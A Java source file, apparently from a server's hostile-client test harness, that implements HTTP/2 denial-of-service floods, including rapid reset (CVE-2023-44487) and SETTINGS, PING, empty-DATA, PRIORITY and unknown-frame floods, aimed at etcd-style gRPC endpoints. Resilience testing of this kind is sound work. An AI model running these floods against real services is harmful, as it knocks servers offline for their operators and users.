package dev.pharos.server.hostile;

import static dev.pharos.server.hostile.SocketIo.say;

import dev.pharos.server.chaos.WireBytes;
import java.io.IOException;
import java.net.Socket;
import java.util.function.Consumer;

/**
 * Floods of HTTP/2 frames that are cheap for a client and expensive for a server. The clients reconnect when the server
 * disconnects them.
 */
enum FloodAttack implements Attack {
    /** Calls that are cancelled immediately (CVE-2023-44487). */
    RAPID_RESETS(target -> target.insistingClients(2, socket -> beginAndCancel(target, socket))),

    /** Streams that are opened and then cancelled in batches, so that a proxy forwards them in between. */
    LATE_RESETS(target -> target.insistingClients(4, socket -> cancelLater(target, socket))),

    /** Settings, each of which needs an acknowledgement (CVE-2019-9515). */
    SETTINGS(target -> flood(target, WireBytes.SETTINGS, 0, new byte[0])),

    /** Pings, each of which needs an acknowledgement (CVE-2019-9512). */
    PINGS(target -> flood(target, WireBytes.PING, 0, new byte[8])),

    /** Empty frames of an open call, which never progresses (CVE-2019-9518). */
    EMPTY_DATA(target -> flood(target, WireBytes.DATA, 1, new byte[0])),

    /** Changes of priorities that the server doesn't use (CVE-2019-9513). */
    PRIORITIES(target -> flood(target, WireBytes.PRIORITY, 1, new byte[5])),

    /** Frames of an unknown type. */
    UNKNOWN_FRAMES(target -> flood(target, 0xfa, 0, new byte[0]));

    private static final int AT_ONCE = 10_000;
    private static final byte[] CANCEL = {0, 0, 0, 8};

    // The action has no mutable state.
    @SuppressWarnings("ImmutableEnumChecker")
    private final Consumer<AttackTarget> deed;

    FloodAttack(Consumer<AttackTarget> deed) {
        this.deed = deed;
    }

    @Override
    public void on(AttackTarget target) {
        deed.accept(target);
    }

    private static void beginAndCancel(AttackTarget target, Socket socket) throws IOException {
        say(socket, new WireBytes().http2());
        for (int first = 1; !target.isOver(); first += 2 * AT_ONCE) {
            WireBytes calls = new WireBytes();
            for (int stream = first; stream < first + 2 * AT_ONCE; stream += 2) {
                calls.call(stream, "/etcdserverpb.KV/Range").frame(WireBytes.RST_STREAM, 0, stream, CANCEL);
            }
            say(socket, calls);
        }
    }

    private static void cancelLater(AttackTarget target, Socket socket) throws IOException {
        say(socket, new WireBytes().http2());
        for (int first = 1; !target.isOver(); first += 1_000) {
            WireBytes calls = new WireBytes();
            WireBytes resets = new WireBytes();
            for (int stream = first; stream < first + 1_000; stream += 2) {
                calls.call(stream, "/v3electionpb.Election/Observe");
                resets.frame(WireBytes.RST_STREAM, 0, stream, CANCEL);
            }
            say(socket, calls.say(resets.bytes()));
        }
    }

    private static void flood(AttackTarget target, int type, int stream, byte[] payload) {
        WireBytes frames = new WireBytes();
        for (int i = 0; i < AT_ONCE; i++) {
            frames.frame(type, 0, stream, payload);
        }
        target.insistingClients(2, socket -> sendRepeatedly(target, socket, frames));
    }

    private static void sendRepeatedly(AttackTarget target, Socket socket, WireBytes frames) throws IOException {
        say(socket, new WireBytes().http2().call(1, "/etcdserverpb.KV/Put"));
        while (!target.isOver()) {
            say(socket, frames);
        }
    }
}
